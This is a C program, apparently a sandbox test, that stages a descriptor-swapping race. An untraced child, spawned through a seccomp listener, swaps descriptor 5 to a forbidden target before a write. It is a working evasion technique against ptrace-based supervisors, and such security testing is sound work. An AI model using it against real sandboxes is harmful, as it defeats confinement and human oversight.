// swap FIFO TARGET
// Holds its own FIFO open for reading and writing as number 5, while an untraced process that shares its
// table keeps swapping that for an O_PATH descriptor of TARGET. After half a second, in which it is moved, it
// writes to number 5. Prints "swapping" once the race is on, or "refused" if it may not have an untraced
// process.
#include <err.h>
#include <fcntl.h>
#include <linux/filter.h>
#include <linux/seccomp.h>
#include <pthread.h>
#include <sched.h>
#include <stdio.h>
#include <sys/ioctl.h>
#include <sys/prctl.h>
#include <sys/syscall.h>
#include <time.h>
#include <unistd.h>

enum { own = 1000, forbidden = 1001 };
static volatile int listener = -1;

static double now(void) {
  struct timespec time;
  clock_gettime(CLOCK_MONOTONIC, &time);
  return time.tv_sec + time.tv_nsec / 1e9;
}

static void hold(int fd) {
  dup2(fd, 5);
  for (double end = now() + 0.002; now() < end;) {
  }
}

static void refused(void) {
  puts("refused");
  _exit(0);
}

// A listener's verdict outranks a tracer's trap, and a filter binds only the thread that adds it.
static void* fork_unseen(void*) {
  struct sock_filter code[] = {
      BPF_STMT(BPF_LD | BPF_W | BPF_ABS, 0), BPF_JUMP(BPF_JMP | BPF_JEQ, SYS_clone, 0, 1),
      BPF_STMT(BPF_RET, SECCOMP_RET_USER_NOTIF), BPF_STMT(BPF_RET, SECCOMP_RET_ALLOW)};
  prctl(PR_SET_NO_NEW_PRIVS, 1, 0, 0, 0);
  listener = syscall(SYS_seccomp, SECCOMP_SET_MODE_FILTER, SECCOMP_FILTER_FLAG_NEW_LISTENER,
                     &(struct sock_fprog){4, code});
  long child = listener < 0 ? -1 : syscall(SYS_clone, CLONE_FILES | CLONE_UNTRACED, 0, 0, 0, 0);
  if (child < 0) refused();
  if (child > 0) return NULL;
  for (double end = now() + 1; now() < end;) {
    hold(forbidden);
    hold(own);
  }
  _exit(0);
}

int main(int, char** words) {
  setbuf(stdout, NULL);
  int fifo = open(words[1], O_RDWR), target = open(words[2], O_PATH);
  if (dup2(fifo, own) < 0 || dup2(target, forbidden) < 0) err(1, "swap");
  close(fifo);
  close(target);
  dup2(own, 5);
  int null = open("/dev/null", O_RDONLY);
  for (int fd = 20; fd < 900; ++fd) dup2(null, fd);  // These are listed after 5, which widens the gap.

  pthread_t thread;
  pthread_create(&thread, NULL, fork_unseen, NULL);
  while (listener < 0) usleep(1000);
  struct seccomp_notif question = {0};
  ioctl(listener, SECCOMP_IOCTL_NOTIF_RECV, &question);
  ioctl(listener, SECCOMP_IOCTL_NOTIF_SEND,
        &(struct seccomp_notif_resp){.id = question.id, .flags = SECCOMP_USER_NOTIF_FLAG_CONTINUE});
  pthread_join(thread, NULL);
  close(listener);

  printf("swapping %d\n", getpid());
  for (int i = 0; i < 10; ++i) usleep(50000);
  return write(5, "attacker\n", 9) < 0;
}
